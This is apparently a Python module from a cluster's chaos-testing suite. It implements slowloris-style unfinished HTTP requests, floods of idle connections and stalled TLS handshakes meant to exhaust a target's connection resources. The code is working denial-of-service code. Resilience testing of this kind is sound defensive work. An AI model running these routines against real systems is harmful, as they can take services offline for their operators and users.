"""Connections that occupy resources but do nothing: unfinished requests, idle sockets, stalled TLS handshakes."""

import asyncio
from collections.abc import Awaitable, Callable

from cluster.chaos.attacks.target import RETRY_S, AttackTarget, ListenAddress

SLOW = 300  # number of unfinished HTTP requests to keep open per port
IDLE = 1_500  # idle connections to each port
STALLED = 300  # number of stalled TLS handshakes to keep open per p2p port
BYTE_EVERY_S = 0.5
_HEAD = (
    b"POST /api/votes/submit HTTP/1.1\r\nhost: localhost\r\ncontent-type: application/json\r\ncontent-length: 1000\r\n"
)
_CLIENT_HELLO = bytes.fromhex("16030100fe010000fa0303")  # the start of a 254-byte TLS record (RFC 8446, 5.1)

Stay = Callable[[asyncio.StreamReader, asyncio.StreamWriter], Awaitable[None]]


async def _occupy(target: AttackTarget, addresses: tuple[ListenAddress, ...], count: int, stay: Stay) -> None:
    """Keep `count` connections open to each of `addresses` until cancelled. Closed connections are replaced."""

    async def one(address: ListenAddress) -> None:
        while True:
            try:
                reader, writer = await target.open(address)
            except OSError:
                target.sent["refused"] += 1
                await asyncio.sleep(1)
                continue
            target.sent["connections"] += 1
            try:
                await stay(reader, writer)
            except OSError:
                target.sent["closed by the network"] += 1
            finally:
                writer.transport.abort()
            await asyncio.sleep(RETRY_S)

    async with asyncio.TaskGroup() as tasks:
        for _ in range(count):
            for address in addresses:
                tasks.create_task(one(address))
            await asyncio.sleep(0)  # lets the first tasks connect while others are created


async def _drip(head: bytes, rest: bytes, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
    """Send `head` at once. Then send `rest` every BYTE_EVERY_S seconds until the server closes the connection."""
    writer.write(head)
    while not reader.at_eof():
        await writer.drain()
        await asyncio.sleep(BYTE_EVERY_S)
        writer.write(rest)


async def send_half_requests(target: AttackTarget) -> None:
    """Send HTTP requests that never end: half of them stop in the header, the others in the body (slowloris)."""
    await asyncio.gather(
        _occupy(target, target.http_addresses, SLOW // 2, lambda reader, writer: _drip(_HEAD, b"x", reader, writer)),
        _occupy(
            target,
            target.http_addresses,
            SLOW // 2,
            lambda reader, writer: _drip(_HEAD + b"\r\n{", b" ", reader, writer),
        ),
    )


async def _read_to_end(reader: asyncio.StreamReader, _writer: asyncio.StreamWriter) -> None:
    await reader.read()


async def open_sockets(target: AttackTarget) -> None:
    """Open thousands of connections to every port, and send nothing."""
    await _occupy(target, (*target.http_addresses, *target.peers), IDLE, _read_to_end)


async def stall_handshakes(target: AttackTarget) -> None:
    """Send only the first bytes of a TLS handshake to the p2p ports."""
    await _occupy(target, target.peers, STALLED, lambda reader, writer: _drip(_CLIENT_HELLO, b"", reader, writer))
